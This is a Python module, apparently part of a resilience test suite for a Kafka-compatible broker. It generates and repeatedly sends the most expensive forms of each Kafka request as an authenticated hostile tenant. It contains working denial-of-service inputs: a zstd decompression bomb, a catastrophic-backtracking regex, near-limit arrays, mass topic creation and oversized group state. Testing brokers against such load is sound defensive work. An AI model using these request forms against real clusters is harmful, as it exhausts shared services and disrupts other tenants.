"""The most expensive forms of every request, and the process that sends them on one connection.

Most forms come from Kafka's schemas: each array of each API is filled in turn, once with distinct items and
once with the same item. The others leave state behind, or are costly although they are small.
"""

import contextlib
import functools
import itertools
import os
import random
import time
from typing import NamedTuple

from ottla_compat.bad_input import bombs
from ottla_compat.lib import messages, wire
from ottla_compat.lib.messages import NUMBER_MARK, TEXT_MARK, Repeated

PREFIX = "evil-"
TOPIC, PARTITIONS = f"{PREFIX}topic", 30
# Just below the limits of a node: of small requests for the controller, of those that are not paced; and of a
# restricted user's requests for the controller, of its others, and of any request.
MEDIUM_COUNTS, LARGE_COUNTS = (1_900, 4_900), (19_000, 99_000, 999_000)
RESPONSE_TIMEOUT_S = 5.0
COSTLY_REGEX = "(.*[a-z]){300}x"
# Values with which a request passes its first checks, and waits if it can.
VALUES = {
    **dict.fromkeys(("TimeoutMs", "timeoutMs", "MaxWaitMs"), 200),
    **dict.fromkeys(("SessionTimeoutMs", "RebalanceTimeoutMs", "TransactionTimeoutMs"), 600_000),
    **dict.fromkeys(("MinBytes", "MaxBytes", "PartitionMaxBytes", "MaxRecords", "BatchSize"), 1 << 30),
    **dict.fromkeys(("IncludeSynonyms", "IncludeDocumentation", "IncludeAuthorizedOperations"), True),
    **dict.fromkeys(("Acks", "ReplicaId", "CurrentLeaderEpoch", "NumPartitions", "ReplicationFactor"), -1),
    "SessionEpoch": 0,
    "ResourceType": 2,
    "ResourceName": TOPIC,
    "ProtocolType": "consumer",
}


class Target(NamedTuple):
    """A node, and names that the hostile tenant may use there."""

    address: str
    topic_id: bytes
    # The node coordinates both.
    group: str
    transactional_id: str


def log_in(address, user, timeout=10.0):
    """Returns a connection of a PLAIN user whose password is its name."""
    connection = messages.Connection(address, timeout)
    connection.request("SaslHandshake", 1, Mechanism="PLAIN")
    assert connection.request("SaslAuthenticate", 1, AuthBytes=f"\0{user}\0{user}")["ErrorCode"] == 0
    return connection


def _array_paths(fields):
    for field in fields:
        if field["type"].startswith("[]"):
            yield (field["name"],)
        yield from ((field["name"], *path) for path in _array_paths(field.get("fields", ())))


def _value(field, target, is_distinct):
    kind, name = field["type"].removeprefix("[]"), field["name"]
    if kind == "string":
        names = {"topicName": TOPIC, "groupId": target.group, "transactionalId": target.transactional_id}
        text = VALUES.get(name) or names.get(field.get("entityType"), f"{PREFIX}name")
        return text + TEXT_MARK * is_distinct
    if kind == "uuid":
        return TEXT_MARK.encode().ljust(16) if is_distinct else target.topic_id
    if name in VALUES:
        return VALUES[name]
    return NUMBER_MARK if kind == "int32" and is_distinct else b"" if kind in ("bytes", "records") else 0


def _fill(fields, path, repeat, target, is_distinct=False):
    """Returns a struct whose array at `path` is `repeat`, as `(count, is_distinct)`. Others have one item."""
    values = {}
    for field in fields:
        is_on_path = path[:1] == (field["name"],)
        is_long = is_on_path and len(path) == 1
        differs = repeat[1] if is_long else is_distinct and not field["type"].startswith("[]")
        if "fields" in field:
            item = _fill(field["fields"], path[1:] if is_on_path else (), repeat, target, differs)
        else:
            item = _value(field, target, differs)
        if is_long:
            values[field["name"]] = Repeated(item, repeat[0])
        elif field["type"].startswith("[]"):
            values[field["name"]] = [item]
        elif "default" not in field or field["name"] in VALUES or "entityType" in field or is_on_path:
            values[field["name"]] = item
    return values


def schema_forms(target, counts):
    """Yields `(api, version, function that returns the fields)` for each array of each API."""
    for api in messages.broker_apis():
        for version in {messages.versions(api)[0], messages.versions(api)[-1]}:
            fields = messages.request_fields(api, version)
            repeats = list(itertools.product(counts, (False, True)))
            for path, repeat in list(itertools.product(_array_paths(fields), repeats)) or [((), None)]:
                yield api, version, functools.partial(_fill, fields, path, repeat, target)


def lasting_forms(target):
    """Returns the same for the requests that leave state behind, or that amplify."""

    def new(length=20):
        return f"{PREFIX}{random.getrandbits(48):x}".ljust(length, "x")

    def produce(batch, partitions):
        data = [{"Index": index, "Records": batch} for index in range(partitions)]
        return {"Acks": -1, "TimeoutMs": 200, "TopicData": [{"Name": TOPIC, "PartitionData": data}]}

    def create(count, partitions):
        topics = [{"Name": new(), "NumPartitions": partitions, "ReplicationFactor": 3} for _ in range(count)]
        return {"Topics": topics, "timeoutMs": 200}

    def join():
        timeouts = {"SessionTimeoutMs": 1_800_000, "RebalanceTimeoutMs": 1}
        protocols = [{"Name": "range", "Metadata": bytes(900_000)}]
        return {"GroupId": new(), "ProtocolType": "consumer", "Protocols": protocols, **timeouts}

    def commit():
        offsets = [{"PartitionIndex": index, "CommittedMetadata": "x" * 4096} for index in range(PARTITIONS)]
        return {"GroupId": new(25_000), "Topics": [{"Name": TOPIC, "Partitions": offsets}]}

    def subscribe():
        member = {"GroupId": target.group + "-regex", "MemberId": new(), "RebalanceTimeoutMs": 1}
        return {**member, "SubscribedTopicRegex": COSTLY_REGEX + new(), "TopicPartitions": []}

    def configure():
        configs = [{"Name": "consumer.session.timeout.ms", "Value": "50000"}]
        group = {"ResourceType": 32, "ResourceName": new(30_000) + TEXT_MARK, "Configs": configs}
        return {"Resources": Repeated(group, 34)}

    size = 100 << 20
    bomb = wire.batch_of(bombs.zstd_zeros(bombs.big_record(size), size + 1), 1, attributes=4)
    producer = {"producer_epoch": 0, "base_sequence": 0}
    return [
        ("Produce", 9, lambda: produce(bomb, PARTITIONS)),
        (
            "Produce",
            9,
            lambda: produce(wire.batch([b""], producer_id=random.getrandbits(40), **producer), 30),
        ),
        ("CreateTopics", 7, lambda: create(1, 9_900)),
        ("CreateTopics", 7, lambda: create(4_900, 1)),
        ("JoinGroup", 3, join),
        ("OffsetCommit", 8, commit),
        ("InitProducerId", 4, lambda: {"TransactionalId": new(30_000), "TransactionTimeoutMs": 60_000}),
        ("ConsumerGroupHeartbeat", 1, subscribe),
        ("ListTransactions", 2, lambda: {"TransactionalIdPattern": COSTLY_REGEX}),
        ("IncrementalAlterConfigs", 1, configure),
        ("Metadata", 12, lambda: {"Topics": None, "IncludeTopicAuthorizedOperations": True}),
    ]


def attack(user, target, role, seconds, seed):
    """Sends requests for `seconds`. Returns `(start, duration, API, size in bytes)` of each.

    The `role` selects the forms: `medium`, `large` or `lasting`.
    """
    # A real attacker has a machine of its own.
    os.nice(10)
    random.seed(seed)
    counts = {"medium": MEDIUM_COUNTS, "large": LARGE_COUNTS}.get(role)
    by_api = {}
    for form in schema_forms(target, counts) if counts else lasting_forms(target):
        by_api.setdefault(form[0], []).append(form)
    sent, connection, end = [], None, time.monotonic() + seconds
    for forms in itertools.cycle(random.sample(list(by_api.values()), len(by_api))):
        api, version, fields = random.choice(forms)
        request = wire.framed(messages.encode_request(api, version, fields()))
        if (start := time.monotonic()) > end:
            return sent
        try:
            connection = connection or log_in(target.address, user, RESPONSE_TIMEOUT_S)
            connection.send(request)
            connection.receive()
        except (wire.Closed, OSError):
            with contextlib.suppress(AttributeError):
                connection.close()
            connection = None
        sent.append((start, time.monotonic() - start, api, len(request)))
